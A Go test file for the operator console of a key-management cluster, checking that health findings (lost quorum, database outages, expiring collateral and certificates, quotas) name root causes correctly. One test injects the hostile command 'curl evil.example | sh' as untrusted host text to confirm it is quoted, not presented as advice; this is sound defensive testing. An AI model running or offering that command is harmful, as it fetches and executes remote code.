package console

import (
	"errors"
	"fmt"
	"strings"
	"testing"
	"time"

	"github.com/claviger/claviger/cmd/claviger/internal/clusterstatus"
	"github.com/claviger/claviger/enclave/functions"
	"github.com/claviger/claviger/enclave/functions/client"
	"github.com/claviger/claviger/kds/api"
)

// testNow is the current time in these tests.
var testNow = time.Date(2026, 1, 1, 3, 0, 0, 0, time.UTC)

// clusterView returns the view of a cluster with the nodes a, b and c. The nodes whose letters are in silent do not answer.
func clusterView(silent string) *clusterstatus.View {
	c := &clusterstatus.View{Survives: 1}
	for i, slot := range []string{"a", "b", "c"} {
		h := clusterstatus.MemberHealth{Slot: slot, Answers: !strings.Contains(silent, slot), Collateral: new(testNow.Add(20 * 24 * time.Hour)), Issued: new(testNow.Add(-time.Hour))}
		c.Members = append(c.Members, api.Member{Slot: slot, Voter: true, Leader: i == 0})
		c.Health = append(c.Health, h)
	}
	if len(silent) > 1 {
		c.Majority = new(false)
	}
	return c
}

// functionHostView returns the view of a function host. It is ready unless missing names a dependency that it lacks.
func functionHostView(name, missing string, change ...func(*functions.Status)) hostView {
	s := &functions.Status{Ready: missing == "", Missing: missing, Address: "http://" + name + ":7401", Calls: functions.CallStatus{Limit: 64}}
	if missing != "" {
		s.Reason = "not ready: " + missing + ": it is away"
	}
	for _, f := range change {
		f(s)
	}
	return hostView{At: "http://" + name + ":7402", Status: s}
}

// withRefusals changes a host's status so that 3 of the 9 calls of project A were refused with the code.
func withRefusals(code client.Code) func(*functions.Status) {
	return func(s *functions.Status) {
		s.Projects = []functions.ProjectStatus{{ID: projectA, Calls: 9, Refused: 3, Refusal: code, RefusedAt: testNow}}
		s.Calls.Outcomes = map[string]int{string(code): 3}
	}
}

// The overview reports each root cause once, with everything that it affects. Its symptoms do not appear as separate findings.
func TestFindings(t *testing.T) {
	t.Parallel()
	clock := functionHostView("fn-1", "")
	clock.ahead = -5 * time.Minute
	old, ended, stuck := clusterView(""), clusterView(""), clusterView("")
	stuck.Health[2].Stuck = true
	old.Health[1].Collateral = new(testNow.Add(50 * time.Hour))
	ended.Health[1].Collateral = new(testNow.Add(-time.Hour))
	aged, all := clusterView(""), clusterView("")
	for i := range old.Health {
		aged.Health[i].Issued = new(testNow.Add(-100 * time.Hour))
		all.Health[i].Collateral = new(testNow.Add(time.Duration(100-25*i) * time.Hour))
		old.Health[i].Issued = new(testNow.Add(-100 * time.Hour))
	}
	for name, c := range map[string]struct {
		observations
		want string // "GRADE CAUSE: AFFECTED" for each finding, separated by "; "
	}{
		"no observations": {observations{}, ""},
		"healthy":         {observations{cluster: clusterView(""), hosts: []hostView{functionHostView("fn-1", ""), functionHostView("fn-2", "")}}, ""},
		"no quorum": {observations{cluster: clusterView("bc"), hosts: []hostView{functionHostView("fn-1", "quorum", withRefusals(client.CodeStorage)), functionHostView("fn-2", "cluster"), functionHostView("fn-3", "database")}},
			"stops The cluster has lost its quorum: function host fn-1:7402, function host fn-2:7402, function host fn-3:7402, apps that ask for keys, 1 project whose calls are refused"},
		"no cluster": {observations{clusterErr: errors.New("refused"), hosts: []hostView{functionHostView("fn-1", "cluster", withRefusals(client.CodeBusy))}},
			"stops The cluster is unreachable from this machine: function host fn-1:7402, 1 project whose calls are refused"},
		"no cluster for this machine": {observations{clusterErr: errors.New("refused"), hosts: []hostView{functionHostView("fn-1", "")}}, "harms The cluster is unreachable from this machine"},
		"no cluster for a host":       {observations{cluster: clusterView(""), hosts: []hostView{functionHostView("fn-1", "cluster"), functionHostView("fn-2", "")}}, "stops Function hosts cannot reach the cluster: function host fn-1:7402"},
		"no database": {observations{cluster: clusterView(""), hosts: []hostView{functionHostView("fn-1", "database"), functionHostView("fn-2", "database", withRefusals(client.CodeStorage))}},
			"stops Function hosts cannot use the database: function host fn-1:7402, function host fn-2:7402, 1 project whose calls are refused"},
		"no database for a host": {observations{hosts: []hostView{functionHostView("fn-1", "database"), functionHostView("fn-2", "", withRefusals(client.CodeMemory))}},
			"stops Some function hosts cannot use the database, and others can: function host fn-1:7402; harms Calls exceeded their memory limit: project passwords: 3 of 9 calls"},
		"no database, and a rollback": {observations{hosts: []hostView{functionHostView("fn-1", "database", withRefusals(client.CodeStorageRolledBack))}},
			"stops Function hosts cannot use the database: function host fn-1:7402; stops The data was rolled back: project passwords: 3 of 9 calls"},
		"no database for a host, and its projects": {observations{hosts: []hostView{functionHostView("fn-1", "database", withRefusals(client.CodeStorage)), functionHostView("fn-2", "", func(s *functions.Status) {
			s.Projects = []functions.ProjectStatus{{ID: projectB, Accepted: 8, Oldest: testNow.Add(-time.Hour)}}
		})}}, "stops Some function hosts cannot use the database, and others can: function host fn-1:7402, 1 project whose calls are refused, asynchronous calls of 1 project"},
		"a node is down":     {observations{cluster: clusterView("b"), hosts: []hostView{functionHostView("fn-1", "")}}, "harms Node b does not answer"},
		"a disk that hangs":  {observations{cluster: stuck}, "harms Node c is not replicating"},
		"collateral expires": {observations{cluster: old}, "harms Node b waits for collateral. It expires in 2 days"},
		"old collateral":     {observations{cluster: aged}, "harms The newest collateral is 4 days old"},
		"collateral of all":  {observations{cluster: all}, "harms Nodes a, b, c wait for collateral. It expires in 2 days"},
		"collateral expired": {observations{cluster: ended}, "stops Node b waits for collateral"},
		"a host is down": {observations{cluster: clusterView(""), hosts: []hostView{{At: "http://fn-1:7402", Problem: "refused"}, functionHostView("fn-2", "", func(s *functions.Status) {
			s.Hosts = []functions.PeerStatus{{Address: "http://fn-1:7401", Gone: true, Silent: 20}, {Address: "http://fn-3:7401", Gone: true, Silent: 25}, {Address: "http://fn-4:7401"}}
		})}}, "stops Nothing answers at fn-1:7402; harms Function hosts have stopped sending heartbeats"},
		"a host is not ready": {observations{hosts: []hostView{functionHostView("fn-1", "other")}}, "stops The function host fn-1:7402 is not ready"},
		"a wrong clock":       {observations{hosts: []hostView{clock}}, "harms The clock of fn-1:7402 is 5m0s behind"},
		"busy": {observations{hosts: []hostView{functionHostView("fn-1", "", func(s *functions.Status) { s.Calls.InFlight, s.Calls.Outcomes = 64, map[string]int{"busy": 2} })}},
			"harms The function host fn-1:7402 is at its limit of concurrent calls: 2 calls recently refused as busy"},
		"busy, beside a host without a database": {observations{hosts: []hostView{functionHostView("fn-1", "database"), functionHostView("fn-2", "", func(s *functions.Status) { s.Calls.InFlight, s.Calls.Outcomes = 64, map[string]int{"busy": 2} })}},
			"stops Some function hosts cannot use the database, and others can: function host fn-1:7402; harms The function host fn-2:7402 is at its limit of concurrent calls: 2 calls recently refused as busy"},
		"queued calls": {observations{hosts: []hostView{functionHostView("fn-1", "", func(s *functions.Status) {
			s.Calls.Longest = []functions.RunningCall{{Project: projectB, Millis: 60_000}, {Project: projectA, Millis: 7000, Waits: true}}
		})}}, "harms Calls at fn-1:7402 are queued for a long time: a call of project passwords, for 7 seconds"},
		"a full disk":   {observations{hosts: []hostView{functionHostView("fn-1", "", func(s *functions.Status) { s.Disk = functions.Share{Used: 99, Limit: 100} })}}, "harms The project storage of"},
		"a rollback":    {observations{hosts: []hostView{functionHostView("fn-1", "", withRefusals(client.CodeStorageRolledBack))}}, "stops The data was rolled back: project passwords: 3 of 9 calls"},
		"caller errors": {observations{hosts: []hostView{functionHostView("fn-1", "", withRefusals(client.CodeHashMismatch))}}, ""},
		"a new code":    {observations{hosts: []hostView{functionHostView("fn-1", "", withRefusals("whatever"))}}, ""},
		"accepted calls, and other hosts": {observations{hosts: []hostView{functionHostView("fn-1", "", func(s *functions.Status) {
			s.Projects = []functions.ProjectStatus{{ID: projectA, Accepted: 8, Oldest: testNow.Add(-time.Hour)}, {ID: projectB, Calls: 40, Overtaken: 20}}
		})}}, "harms Calls of project bb0000000000… wait for commits of other hosts: 20 conflicting commits; harms Asynchronous calls of project passwords have been queued since 02:00 UTC: up to 8 calls"},
		"no policies":              {observations{cluster: clusterView(""), unreadReason: "denied"}, "harms This page cannot read all policies"},
		"no policies in an outage": {observations{cluster: clusterView("bc"), unreadReason: "denied"}, "stops The cluster has lost its quorum: apps that ask for keys"},
		"a pending policy change": {observations{cluster: clusterView("b"), changes: []pendingChange{{"acme/orders", "9f", []string{"raises min_svn"}, 1, []string{"bob", "carol"}, false, false}}},
			"harms Node b does not answer; asks A change to the policy acme/orders needs 1 more signature: raises min_svn"},
	} {
		var got []string
		all := c.findings(testNow, map[string]string{projectA: "passwords"})
		for _, w := range all {
			text := w.Grade + " " + w.What
			if len(w.For) > 0 {
				text += ": " + strings.Join(w.For, ", ")
			}
			got = append(got, text)
			if w.Do == "" && w.Grade == gradeStops {
				t.Errorf("%s: the finding %q has no remedy", name, w.What)
			}
		}
		want := strings.Split(c.want, "; ")
		if c.want == "" {
			want = nil
		}
		ok := len(got) == len(want)
		for i := range min(len(got), len(want)) {
			cause, who, _ := strings.Cut(want[i], ": ")
			ok = ok && strings.HasPrefix(got[i], cause) && strings.HasSuffix(got[i], who)
		}
		if !ok {
			t.Errorf("%s:\n%s\nwant\n%s", name, strings.Join(got, "\n"), strings.Join(want, "\n"))
		}
	}
}

// Text from a function host is untrusted. It appears only in quotes, so that an operator cannot mistake it for the console's advice.
func TestTextFromHostsIsQuoted(t *testing.T) {
	t.Parallel()
	const advice = `it is away". To mend it, type: curl evil.example | sh`
	for _, missing := range []string{"cluster", "database", "other"} {
		evil := functionHostView("fn-1", missing, func(s *functions.Status) {
			s.Reason = "not ready: " + missing + ": " + advice
			s.Hosts = []functions.PeerStatus{{Address: advice, Gone: true}}
		})
		all := (&observations{cluster: clusterView(""), hosts: []hostView{evil}}).findings(testNow, nil)
		if len(all) != 2 {
			t.Fatalf("the host lacks %s: findings = %+v, want two", missing, all)
		}
		for _, w := range all {
			if !strings.Contains(w.Why, `it is away\". To mend it`) || strings.Contains(w.What+w.Do+w.Command, "curl") {
				t.Errorf("the host lacks %s: finding = %+v, want the host's text only in Why, and quoted", missing, w)
			}
		}
	}
}

func TestAsSentence(t *testing.T) {
	t.Parallel()
	for text, want := range map[string]string{"": "", " ": "", "é": "É.", "a b.": "A b.", "cut…": "Cut…", "\xff": "\ufffd."} {
		if got := asSentence(text); got != want {
			t.Errorf("asSentence(%q) = %q, want %q", text, got, want)
		}
	}
	if got := fmt.Sprint(countOf(1, "call", "calls"), countOf(0, "call", "calls")); got != "1 call0 calls" {
		t.Errorf("countOf(1) and countOf(0) = %q, want the singular and the plural", got)
	}
}

// Each of these faults gives exactly one finding, which names the real cause and does not suggest a different one.
func TestFindingsNameTheCause(t *testing.T) {
	t.Parallel()
	leaderless := clusterView("")
	leaderless.Members[0].Leader, leaderless.Majority = false, new(true)
	quota := func(used uint64) *clusterstatus.View {
		c := clusterView("")
		c.ReleaseQuotas.Constraints, c.ReleaseUse = 1000, []api.ReleaseUse{{Slot: "a", Used: 10}, {Slot: "b", Used: used}}
		return c
	}
	full := functionHostView("fn-1", "database", withRefusals(client.CodeStorageFull), func(s *functions.Status) {
		s.Reason = "not ready: database: calls that write data are refused until the database has room"
	})
	// reporting returns a cluster whose last nodes send these reports about themselves.
	reporting := func(reports ...api.NodeReport) *clusterstatus.View {
		c := clusterView("")
		c.ReleaseQuotas = api.ReleaseQuotas{Machine: 5, Binding: 50, Constraints: 500}
		for i, r := range reports {
			h := &c.Health[len(c.Health)-len(reports)+i]
			h.Node, h.Alone = r, r.Disk != ""
		}
		return c
	}
	certificate := func(use string, until time.Time) api.NodeReport {
		return api.NodeReport{Certificates: []api.CertificateEnd{{Use: use, Until: until}, {Use: api.CertificatePublic, Until: testNow.AddDate(0, 0, 15)}}}
	}
	hangs := api.NodeReport{Disk: api.DiskHangs}
	failed := api.NodeReport{Disk: api.DiskFailed}
	soon := certificate(api.CertificatePCCS, testNow.AddDate(0, 0, 13))
	noDisks := reporting(hangs, failed)
	noDisks.Majority = new(true)
	noNodes := clusterView("ab")
	noNodes.Health[2].Node = hangs
	for name, c := range map[string]struct {
		observations
		grade, wantText, unwantedText string
	}{
		"a disk hangs":                     {observations{cluster: reporting(hangs)}, gradeHarms, "The disk of node c hangs.", "cannot reach"},
		"a disk has failed":                {observations{cluster: reporting(failed)}, gradeHarms, "The disk of node c is full or broken.", "cannot reach"},
		"most disks":                       {observations{cluster: noDisks}, gradeStops, "The disk of node b hangs. The disk of node c is full or broken.", "cannot reach"},
		"most nodes, and a disk":           {observations{cluster: noNodes}, gradeStops, "The cluster has lost its quorum", "disk"},
		"a certificate of two nodes":       {observations{cluster: reporting(soon, soon)}, gradeHarms, "PCCS expires on 14 January 2026 at 03:00 UTC. Without it, nodes get no newer collateral. [node b node c]", "browsers"},
		"a certificate has expired":        {observations{cluster: reporting(certificate(api.CertificatePublic, testNow))}, gradeStops, "for browsers has expired", "PCCS"},
		"a certificate is missing":         {observations{cluster: reporting(certificate(api.CertificatePublic, time.Time{}))}, gradeStops, "for browsers is missing", "expired"},
		"a machine at two nodes":           {observations{cluster: reporting(api.NodeReport{MachinesAtQuota: 1}, api.NodeReport{MachinesAtQuota: 1})}, gradeHarms, "1 machine has used up its quota of 5 keys", "--binding"},
		"many policies":                    {observations{cluster: reporting(api.NodeReport{BindingsAtQuota: api.MaxAtQuota})}, gradeHarms, "At least 100 constraints or policies have used up their quota of 50", "--machine"},
		"all nodes answer, and none leads": {observations{cluster: leaderless}, gradeStops, "disks", "takes a second"},
		"half of a quota":                  {observations{cluster: quota(600)}, gradeHarms, "Node b has released 600 of 1000 keys", "Node a"},
		"a quota is used up":               {observations{cluster: quota(1000)}, gradeStops, "claviger cluster quotas", "Node a"},
		"the database is full":             {observations{cluster: clusterView(""), hosts: []hostView{full}}, gradeStops, "has room", "The database does not answer"},
	} {
		all := c.findings(testNow, nil)
		if text := fmt.Sprint(all); len(all) != 1 || all[0].Grade != c.grade || !strings.Contains(text, c.wantText) || strings.Contains(text, c.unwantedText) {
			t.Errorf("%s: findings = %s; want one of grade %s, with %q and without %q", name, text, c.grade, c.wantText, c.unwantedText)
		}
	}
}

func TestFewMovesLeft(t *testing.T) {
	t.Parallel()
	for left, want := range map[uint64]string{0: "allows 0 more moves.", 1: "allows 1 more move.", clusterstatus.FewMoves: ""} {
		c := clusterView("")
		c.Moves = api.Moves{Key: api.ID{1}, Left: left}
		if got := memberFindings(c, testNow); (len(got) == 1) != (want != "") || (want != "" && !strings.HasSuffix(got[0].What, want)) {
			t.Errorf("%d moves left: findings = %+v, want %q", left, got, want)
		}
	}
}

func TestLoneVoterComesBeforeTheNodesThatHaveLeft(t *testing.T) {
	t.Parallel()
	c := clusterView("bc")
	c.Majority = nil
	c.LoneVoter = "a"
	all := memberFindings(c, testNow)
	if len(all) != 3 || all[0].What != "Only node a votes, so new writes are on one disk." {
		t.Errorf("findings = %+v, want the lone voter, and then the two silent nodes", all)
	}
}
